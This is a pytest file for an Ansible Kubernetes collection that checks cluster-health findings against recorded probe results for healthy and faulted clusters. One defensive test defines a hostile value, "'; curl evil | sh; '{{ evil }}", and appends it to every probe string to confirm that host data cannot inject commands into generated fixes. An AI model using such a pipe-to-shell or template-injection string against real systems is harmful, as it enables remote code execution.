# Copyright (c) 2026 k8n contributors
# GNU General Public License v3.0+ (see LICENSE or https://www.gnu.org/licenses/gpl-3.0.txt)
# SPDX-License-Identifier: GPL-3.0-or-later

"""Tests on probe results recorded from a real cluster, both healthy and with the faults of tests/e2e/faults.

To regenerate recorded.json, run `K8N_KEEP_PROBES=folder make e2e`, then run this file as a script on that folder.

Some values in the current file were not recorded. A node's `in_flannel` is an assumed value, except for the fault
registered_anew_same_range. For every fault, the keys control_plane, not_enabled, pause_image and failures come from
another healthy cluster.
"""

from __future__ import annotations

import ast
import json
import re
import sys
from collections.abc import Iterator
from functools import cache
from pathlib import Path
from statistics import median
from typing import Any

import ansible_collections.k8n.cluster
import pytest
from ansible_collections.k8n.cluster.plugins.plugin_utils._checks.deployed import (
    causes,
    check,
    shape,
)
from ansible_collections.k8n.cluster.plugins.plugin_utils._checks.deployed.model import (
    CLUSTER,
    Cluster,
)
from ansible_collections.k8n.cluster.plugins.plugin_utils._checks.model import Host, Judged
from ansible_collections.k8n.cluster.plugins.plugin_utils._checks.registry import THRESHOLDS
from ansible_collections.k8n.cluster.plugins.plugin_utils._checks.workload import layers, startup
from ansible_collections.k8n.cluster.tests.e2e import _fixes

RECORDED = Path(__file__).resolve().parent / "recorded.json"
ROOT = Path(next(iter(ansible_collections.k8n.cluster.__path__)))
SCRIPTS = sorted((ROOT / "tests" / "e2e" / "faults").glob("*.sh"))
HEADER = re.compile(r"^# (\w+): (.+)$", re.MULTILINE)
# The simulated seconds between the start of verify and its first probe, and between its last probe and the evaluation.
AROUND = 5


@cache
def recorded() -> Any:
    return json.loads(RECORDED.read_text(encoding="utf-8"))


FAULTS = [path for path in SCRIPTS if path.stem in recorded()["faults"]]


def judged(probes: dict[str, Any]) -> dict[str, Judged]:
    """Evaluate the probe results and return the findings for each host and for the cluster."""
    groups = recorded()["groups"]
    hosts = {
        name: Host(
            name,
            frozenset(group for group, names in groups.items() if name in names),
            {"ip": name.removeprefix("node-").replace("-", ".")},
        )
        for name in probes
    }
    middle = median(probe["clock"] for probe in probes.values())
    cluster = Cluster(hosts, probes, {}, middle - AROUND, middle + AROUND, THRESHOLDS)
    assert all(shape.fits(probe, shape.PROBE) for probe in probes.values())
    places, whole = check.judge(cluster, {})
    return {**places, CLUSTER: whole}


def broken(name: str) -> dict[str, Any]:
    differs = recorded()["faults"][name]
    return {host: {**probe, **differs[host]} for host, probe in recorded()["whole"].items()}


def test_healthy_cluster_has_no_findings() -> None:
    for place, said in judged(recorded()["whole"]).items():
        assert said.problems == said.skipped == [], place
        # The recording has no data for these checks.
        assert {each.id for each in said.unknown} <= {
            "referenced_file_missing",
            "configuration_not_loaded",
            "system_object_missing",
        }, place


@pytest.mark.parametrize("path", FAULTS, ids=lambda path: path.stem)
def test_each_recorded_fault_is_reported_by_the_expected_check_on_the_expected_host(
    path: Path,
) -> None:
    said = dict(HEADER.findall(path.read_text(encoding="utf-8")))
    roles = recorded()["roles"]

    found = {
        place: {problem["id"] for problem in judged.problems}
        for place, judged in judged(broken(path.stem)).items()
        if judged.problems
    }

    assert set().union(*found.values()) == {said["finds"]}, found
    if said["at"] == "anywhere":
        assert CLUSTER not in found
    else:
        assert [*found] == [roles.get(said["at"], CLUSTER)]


@pytest.mark.parametrize("path", FAULTS, ids=lambda path: path.stem)
def test_finding_for_each_recorded_fault_has_fix_commands_unless_its_script_has_a_repair_step(
    path: Path,
) -> None:
    """This matters because tests/e2e runs the commands of each fix verbatim."""
    own = path.read_text(encoding="utf-8")
    shared = re.findall(r"^# then: (\S+)$", own, re.MULTILINE)
    texts = [own, *((path.parent / name).read_text(encoding="utf-8") for name in shared)]
    if any("\n  cure)\n" in text for text in texts):
        return
    fixes = [each["fix"] for said in judged(broken(path.stem)).values() for each in said.problems]
    assert all(_fixes.written(fix) or _fixes.commands(fix) for fix in fixes), fixes


def together() -> list[list[str]]:
    """Return the groups of faults that tests/e2e injects together, alternating between the two workers."""
    source = (ROOT / "tests" / "e2e" / "test_broken.py").read_text(encoding="utf-8")
    (lines,) = re.findall(r"^TOGETHER = (\(.+?^\))", source, re.MULTILINE | re.DOTALL)
    groups = [line.split() for line in ast.literal_eval(lines)]
    return [names for names in groups if set(names) <= recorded()["faults"].keys()]


def on_alternating_workers(names: list[str]) -> list[dict[str, Judged]]:
    """Return the findings for each fault, with every second fault moved to the other worker."""
    worker = recorded()["roles"]["worker"]
    (other,) = set(recorded()["groups"]["etcd"]) - set(recorded()["roles"].values())
    turns: tuple[dict[str, str], ...] = ({}, {worker: other, other: worker})
    return [
        {turns[number % 2].get(place, place): said for place, said in judged(broken(name)).items()}
        for number, name in enumerate(names)
    ]


def ids(places: dict[str, Judged]) -> set[tuple[str, str]]:
    return {(place, each["id"]) for place, said in places.items() for each in said.problems}


@pytest.mark.parametrize("names", together(), ids="+".join)
def test_simultaneous_faults_do_not_hide_each_other(
    names: list[str], monkeypatch: pytest.MonkeyPatch
) -> None:
    alone = set().union(*map(ids, on_alternating_workers(names)))
    with monkeypatch.context() as unexplained:
        unexplained.setattr(causes, "explain", lambda places, levels_at: None)
        each = on_alternating_workers(names)
    at_once = {
        place: Judged(
            [problem for said in each for problem in said[place].problems],
            [
                check
                for check in each[0][place].passed
                if all(check in said[place].passed for said in each)
            ],
        )
        for place in each[0]
    }

    causes.explain(at_once)

    assert ids(at_once) == alone


HOSTILE = "'; curl evil | sh; '{{ evil }}"


def string_paths(value: Any, above: tuple[str, ...] = ()) -> Iterator[tuple[str, ...]]:
    if isinstance(value, (dict, list)):
        items = value.items() if isinstance(value, dict) else (("", each) for each in value)
        for key, each in items:
            yield from string_paths(each, (*above, key))
    elif isinstance(value, str):
        yield above


def with_injection(value: Any, place: tuple[str, ...]) -> Any:
    """Return a copy of `value` with HOSTILE appended to every string at the path `place`."""
    if isinstance(value, list):
        return [with_injection(each, place[1:]) for each in value]
    if isinstance(value, dict):
        return {
            key: with_injection(each, place[1:]) if place[:1] == (key,) else each
            for key, each in value.items()
        }
    return value + HOSTILE if isinstance(value, str) else value


@pytest.mark.parametrize("name", [path.stem for path in FAULTS])
def test_host_data_cannot_inject_text_into_a_fix(name: str) -> None:
    probes = broken(name)
    for place in {place for probe in probes.values() for place in string_paths(probe)}:
        hostile = {host: with_injection(probe, place) for host, probe in probes.items()}
        for said in judged(hostile).values():
            assert not [each for each in said.problems if "evil" in each["fix"]], place


def write(folder: Path) -> None:
    """Write recorded.json from the probes in `folder`: the healthy cluster, and each fault's differences."""

    def kept(name: str) -> Any:
        return json.loads((folder / f"{name}.json").read_text(encoding="utf-8"))

    of_workload = {each.id for each in (*layers.CHECKS, *startup.CHECKS)}
    whole = parts(kept("whole"))
    faults = {
        path.stem: {
            host: {name: part for name, part in probe.items() if part != whole[host][name]}
            for host, probe in parts(kept(path.stem)).items()
        }
        for path in SCRIPTS
        if dict(HEADER.findall(path.read_text(encoding="utf-8")))["finds"] not in of_workload
    }
    content = {**kept("about"), "whole": whole, "faults": faults}
    text = json.dumps(content, indent=1, sort_keys=True) + "\n"
    RECORDED.write_text(text, encoding="utf-8")


def parts(probes: dict[str, Any]) -> dict[str, Any]:
    """Return the probe results without the keys that Ansible adds."""
    return {host: {name: probe[name] for name in shape.PROBE} for host, probe in probes.items()}


if __name__ == "__main__":
    write(Path(sys.argv[1]))
